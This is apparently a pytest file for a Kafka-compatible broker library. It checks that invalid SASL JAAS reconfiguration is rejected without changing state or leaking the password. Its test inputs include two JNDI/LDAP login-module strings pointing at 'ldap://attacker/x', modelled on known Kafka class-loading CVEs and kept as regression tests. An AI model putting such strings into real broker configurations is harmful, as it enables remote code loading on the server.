"""Dynamic reconfiguration of a listener's SASL settings."""

import pytest

from pykbroker.broker.config.broker_config import BrokerConfig
from pykbroker.broker.config.errors import ConfigError
from pykbroker.broker.config.listener_config import ListenerConfig
from pykbroker.broker.metadata.image import MetadataImage
from pykbroker.broker.security.sasl.listener import SaslSettings

PLAIN = "org.apache.kafka.common.security.plain.PlainLoginModule"
SECRET = "hunter2"


def config(jaas, **more):
    texts = {"sasl.enabled.mechanisms": "PLAIN", "listener.name.secure.plain.sasl.jaas.config": jaas, **more}
    return ListenerConfig(BrokerConfig(texts), "SECURE")


def settings():
    return SaslSettings(config(f'{PLAIN} required user_alice="{SECRET}";'), MetadataImage.empty)


@pytest.mark.parametrize(
    "line",
    [
        'com.sun.security.auth.module.JndiLoginModule required user.provider.url="ldap://attacker/x" x="hunter2";',
        'com.sun.security.auth.module.LdapLoginModule required userProvider="ldap://attacker/x" x="hunter2";',
        f'{PLAIN} required user_alice="hunter2"',
        f'{PLAIN} required user_alice="hunter2;',
        f"{PLAIN} required user_alice=hunter2 hunter2;",
        f"{PLAIN} hunter2 user_alice=hunter2;",
        f"{PLAIN} required user_alice hunter2;",
        "hunter2",
        "{hunter2",
        f"{PLAIN} required user_alice=my;hunter2 x;",
        "",
    ],
)
def test_invalid_jaas_update_is_rejected_and_changes_nothing(line):
    """In CVE-2023-25194, 2025-27818 and 2025-27819, Kafka loaded classes that a client named. Here class names are only
    text. The error must not reveal a password.
    """
    listener = settings()
    with pytest.raises(ConfigError) as refused:
        listener.reconfigure(config(line))
    assert SECRET not in str(refused.value)
    conversation = listener.start_conversation("PLAIN")
    conversation.respond(b"\0alice\0hunter2")
    assert conversation.identity.principal == "User:alice"


def test_max_reauth_ms_is_set_and_validated_per_mechanism():
    listener, own = settings(), "plain.connections.max.reauth.ms"
    listener.reconfigure(config(f'{PLAIN} required user_alice="x";', **{own: "1000"}))
    assert listener.max_session_ms("PLAIN") == 1000
    with pytest.raises(ConfigError, match=f"{own}=soon: Not a number"):
        listener.reconfigure(config(f'{PLAIN} required user_alice="x";', **{f"listener.name.secure.{own}": "soon"}))
    assert listener.max_session_ms("PLAIN") == 1000


def test_only_the_user_options_of_the_jaas_config_are_users():
    line = f'{PLAIN} required username="broker" password="{SECRET}" user_alice="{SECRET}" user_user_b="{SECRET}";'
    assert SaslSettings(config(line), MetadataImage.empty).users("PLAIN") == ["alice", "user_b"]
